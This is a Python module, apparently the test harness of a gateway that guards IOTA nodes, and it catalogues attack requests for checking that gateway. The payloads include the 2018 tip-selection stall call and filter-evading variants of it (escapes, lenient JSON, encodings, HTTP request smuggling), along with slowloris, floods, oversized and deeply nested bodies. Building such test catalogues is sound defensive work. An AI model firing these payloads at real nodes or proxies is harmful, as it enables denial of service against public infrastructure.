"""Attack catalogue: the requests of each attack, their rate, and whether they must be blocked. Pure.

The model is the stall of January 2018: `getTransactionsToApprove` with an old reference held the lock that five
node commands share, and public nodes stopped responding. The other attacks are the same call disguised to evade
byte-level filters (padding, key order, escapes, lenient JSON), and common DoS techniques (slow clients, floods,
large or deeply nested bodies, request smuggling).
"""

from __future__ import annotations

import gzip
import json
from collections.abc import Callable, Mapping
from dataclasses import dataclass
from enum import Enum, auto
from typing import Any, Final

from nodegate.common.model import Seconds
from nodegate.tools.lab.iri.tangle import OLD_REFERENCE
from nodegate.tools.lab.iri.transaction import TRANSACTION_TRYTES

HEADERS: Final = {"Content-Type": "application/json", "X-IOTA-API-Version": "1"}
_RESPONSE_TIMEOUT: Final = Seconds(
    2.0
)  # refusals are immediate: a request pending this long is occupying a node
_NO_PAUSE: Final = Seconds(0.0)
_DRIP_INTERVAL: Final = Seconds(0.5)
FOREVER: Final = Seconds(3600.0)  # longer than any attack
_HASH: Final = "A" * 81


class Protocol(Enum):
    """What a script speaks. HTTP is wrapped in TLS if the target's URL says so."""

    HTTP1 = auto()
    HTTP2 = auto()
    TLS = auto()
    """The handshake itself."""


@dataclass(frozen=True, slots=True, kw_only=True)
class Script:
    """The traffic of one connection: `pieces` sent `pause` seconds apart, the last one repeated if `drips` is set.
    The connection waits up to `timeout` seconds for `responses` responses.

    The pieces are in `protocol`. Only HTTP/1.1 responses are read; any other script lasts until its connection ends."""

    pieces: tuple[bytes, ...]
    pause: Seconds = _NO_PAUSE
    drips: bool = False
    responses: int = 1
    timeout: Seconds = _RESPONSE_TIMEOUT
    protocol: Protocol = Protocol.HTTP1


@dataclass(frozen=True, slots=True, kw_only=True)
class AttackTarget:
    """Script inputs: the Host header, and the hash of an old transaction on the target's network."""

    host: str
    reference: str = OLD_REFERENCE


Scripts = Callable[[AttackTarget], tuple[Script, ...]]


@dataclass(frozen=True, slots=True)
class Attack:
    """One attack. `scripts` are sent in turn, at most `rate` per second over all connections.

    A `forbidden` request must never reach a node, so a success or a timeout means that it got through. Other attacks
    are harmless in moderation and count only by their effect on honest clients. `delays` names the groups that even
    a few of these calls delay on a vulnerable node; that counts as limited if most calls were refused.
    The connections come from `addresses` source addresses.
    """

    name: str
    description: str
    scripts: Scripts
    forbidden: bool = True
    rate: float = 100.0
    connection_factor: int = 1
    delays: frozenset[str] = frozenset()
    addresses: int = 1
    needs_tls: bool = False


def _json(**fields: Any) -> bytes:
    return json.dumps(fields, separators=(",", ":")).encode()


_STALL: Final = _json(command="getTransactionsToApprove", depth=3, reference=OLD_REFERENCE)


def post_head(target: AttackTarget, **headers: str) -> bytes:
    """The head of a POST. `headers` (with `_` for `-`) add to or override the defaults."""
    overrides = {name.replace("_", "-"): value for name, value in headers.items()}
    lines = [f"{name}: {value}" for name, value in {"Host": target.host, **HEADERS, **overrides}.items()]
    return "\r\n".join(["POST / HTTP/1.1", *lines, "", ""]).encode("latin-1")


def _request(target: AttackTarget, body: bytes, **headers: str) -> Script:
    return Script(pieces=(post_head(target, Content_Length=str(len(body)), **headers) + body,))


def _bodies(*bodies: bytes) -> Scripts:
    """Scripts that send one body each; REFERENCE stands for the hash of the old transaction."""
    return lambda target: tuple(
        _request(target, body.replace(b"REFERENCE", target.reference.encode())) for body in bodies
    )


def _slow_headers(target: AttackTarget) -> tuple[Script, ...]:
    start = f"POST / HTTP/1.1\r\nHost: {target.host}\r\n".encode()
    return (Script(pieces=(start, b"X-a: b\r\n"), pause=_DRIP_INTERVAL, drips=True, timeout=FOREVER),)


def _slow_body(target: AttackTarget) -> tuple[Script, ...]:
    start = post_head(target, Content_Length="60000") + b"{"
    return (Script(pieces=(start, b" "), pause=_DRIP_INTERVAL, drips=True, timeout=FOREVER),)


def _smuggled(target: AttackTarget) -> tuple[Script, ...]:
    """Requests with ambiguous framing, each followed by the stall call."""
    end = b"0\r\n\r\n"
    sent = end + _request(target, _STALL).pieces[0]
    length = str(len(sent))
    heads: tuple[Mapping[str, str], ...] = (
        {"Content-Length": length, "Transfer-Encoding": "chunked"},
        {"Transfer-Encoding": "chunked", "Content-Length": "0"},
        {"Content-Length": "0", "content-length": str(len(sent) - len(end))},
        {"Content-Length": length, "Transfer-Encoding": "xchunked"},
        {"Content-Length": length, "Transfer-Encoding": "identity, chunked"},
        {"Content-Length": length, "Transfer-Encoding ": "chunked"},
        {"Content-Length": "+0"},
    )
    return tuple(Script(pieces=(post_head(target, **head) + sent,), responses=2) for head in heads)


def _byte_chunks(target: AttackTarget) -> tuple[Script, ...]:
    """The stalling call in one-byte chunks, with chunk extensions and a trailer."""
    chunks = b"".join(b"1;x=getNodeInfo\r\n%c\r\n" % byte for byte in _STALL)
    return (
        Script(
            pieces=(post_head(target, Transfer_Encoding="chunked") + chunks + b"0\r\nX-Trailer: 1\r\n\r\n",)
        ),
    )


def _encoded(target: AttackTarget) -> tuple[Script, ...]:
    return (
        _request(target, gzip.compress(_STALL, mtime=0), Content_Encoding="gzip"),
        _request(target, _STALL, Content_Encoding="identity"),
        _request(target, _STALL.decode().encode("utf-16")),
        _request(target, b"\xef\xbb\xbf" + _STALL),
    )


def _big_headers(target: AttackTarget) -> tuple[Script, ...]:
    many = {f"X-{index}": "a" * 20 for index in range(500)}
    return _request(target, NODE_INFO, X_Big="a" * 50_000), _request(target, NODE_INFO, **many)


def _oversize(target: AttackTarget) -> tuple[Script, ...]:
    chunk = b"%x\r\n" % 100_000 + b" " * 100_000 + b"\r\n"
    last = b"%x\r\n" % len(NODE_INFO) + NODE_INFO + b"\r\n0\r\n\r\n"
    return (
        _request(target, b" " * 2_000_000 + NODE_INFO),
        Script(pieces=(post_head(target, Transfer_Encoding="chunked"), *((chunk,) * 20), last)),
    )


NODE_INFO: Final = _json(command="getNodeInfo")
_PAD: Final = b" " * 20_000  # exceeds HAProxy's default buffer of 16 KiB
_ARGUMENTS: Final = b'"depth":3,"reference":"REFERENCE"}'
_POW: Final = _json(
    command="attachToTangle",
    trunkTransaction=_HASH,
    branchTransaction=_HASH,
    minWeightMagnitude=14,
    trytes=["9" * TRANSACTION_TRYTES] * 2,
)

ATTACKS: Final[tuple[Attack, ...]] = (
    Attack(
        "neighbours",
        "operator commands: neighbours, the rate limit, interrupting proof of work",
        _bodies(
            _json(command="getNeighbors"),
            _json(command="addNeighbors", uris=["tcp://192.0.2.9:15600"]),
            _json(command="removeNeighbors", uris=["tcp://192.0.2.1:15600"]),
            _json(command="setApiRateLimit", limit=1),
            _json(command="interruptAttachingToTangle"),
            _json(command="Snapshot.getBalances"),
        ),
    ),
    Attack("pow", "attachToTangle: proof of work at the node's cost", _bodies(_POW)),
    Attack(
        "lists",
        "lists longer than the node's limit",
        _bodies(
            _json(command="getBalances", addresses=[_HASH] * 1_001, threshold=100),
            _json(command="getTrytes", hashes=[_HASH] * 5_000),
            _json(command="findTransactions", addresses=[_HASH] * 1_001),
            _json(command="getNodeInfo", x=[1] * 40_000),
        ),
        rate=20.0,
    ),
    Attack(
        "nesting",
        "JSON nested deeply enough to overflow a parser's stack",
        _bodies(
            *(
                b'{"command":"getNodeInfo","x":' + b"[" * depth + b"]" * depth + b"}"
                for depth in (20, 900, 45_000)
            )
        ),
        rate=50.0,
    ),
    Attack("oversize", "2 MB bodies, with Content-Length and chunked", _oversize, rate=5.0),
    Attack("big-headers", "50 KB in a header, 500 headers", _big_headers, rate=20.0),
    Attack(
        "connections",
        "idle connections, ten times as many",
        lambda aim: (Script(pieces=(), timeout=FOREVER),),
        forbidden=False,
        rate=400.0,
        connection_factor=10,
    ),
    Attack("slow-headers", "a header line every half second (slowloris)", _slow_headers, forbidden=False),
    Attack("slow-body", "a byte of the body every half second", _slow_body, forbidden=False),
    Attack(
        "case",
        "names in a different case, which some nodes accept",
        _bodies(
            b'{"command":"gettransactionstoapprove",' + _ARGUMENTS,
            b'{"COMMAND":"getTransactionsToApprove",' + _ARGUMENTS,
            b'{"command":"getTransactionsToApprove","Reference":"REFERENCE",' + _ARGUMENTS,
        ),
    ),
    Attack("stall", "the call of 2018: tip selection from an old reference", _bodies(_STALL)),
    Attack(
        "padding",
        "the stall behind 20 KB of spaces",
        _bodies(b"{" + _PAD + _STALL[1:], _PAD + _STALL, b'{"x":"getNodeInfo",' + _PAD + _STALL[1:]),
    ),
    Attack(
        "key-order",
        "the stall with its arguments in another order",
        _bodies(
            _json(reference=OLD_REFERENCE, depth=3, command="getTransactionsToApprove"),
            _json(depth=3, command="getTransactionsToApprove", reference=OLD_REFERENCE),
        ),
    ),
    Attack(
        "escapes",
        "the stall with escapes in names and values",
        _bodies(
            b'{"command":"\\u0067etTransactionsToApprove",' + _ARGUMENTS,
            b'{"comm\\u0061nd":"getTransactionsToApprove",' + _ARGUMENTS,
            b'{"command":"getTransactionsToApprove","d\\u0065pth":3,"reference":"REFERENCE"}',
        ),
    ),
    Attack(
        "lenient",
        "the stall in invalid JSON that the node's lenient parser accepts",
        _bodies(
            b"{'command':'getTransactionsToApprove','depth':3,'reference':'REFERENCE'}",
            b"{command:getTransactionsToApprove,depth:3,reference:REFERENCE}",
            b'{"command"="getTransactionsToApprove";"depth"=>3;"reference":"REFERENCE"}',
            b'/*{"command":"getNodeInfo"}*/{"command":"getTransactionsToApprove",' + _ARGUMENTS,
            b'#getNodeInfo\n{"command":"getTransactionsToApprove",' + _ARGUMENTS,
            b")]}'\n" + b'{"command":"getTransactionsToApprove",' + _ARGUMENTS,
        ),
    ),
    Attack(
        "pairs",
        "the stall as a list of pairs, which the node's parser reads as an object",
        _bodies(b'[["command","getTransactionsToApprove"],["depth",3],["reference","REFERENCE"]]'),
    ),
    Attack(
        "duplicates",
        "the command given twice",
        _bodies(
            b'{"command":null,"command":"getTransactionsToApprove",' + _ARGUMENTS,
            b'{"command":"getNodeInfo","command":"getTransactionsToApprove",' + _ARGUMENTS,
        ),
    ),
    Attack("encodings", "the stall compressed, in UTF-16, behind a byte order mark", _encoded),
    Attack("chunks", "the stall in chunks of one byte", _byte_chunks, rate=20.0),
    Attack("smuggling", "the stall behind a request with ambiguous framing", _smuggled),
    Attack(
        "stall-unlisted",
        "the stall from an old reference that is on no denylist",
        _bodies(b'{"command":"getTransactionsToApprove",' + _ARGUMENTS),
        forbidden=False,
        delays=frozenset({"lookups"}),
    ),
)
"""All attacks. Those that stall an unprotected node come last, so that the others can still be evaluated."""
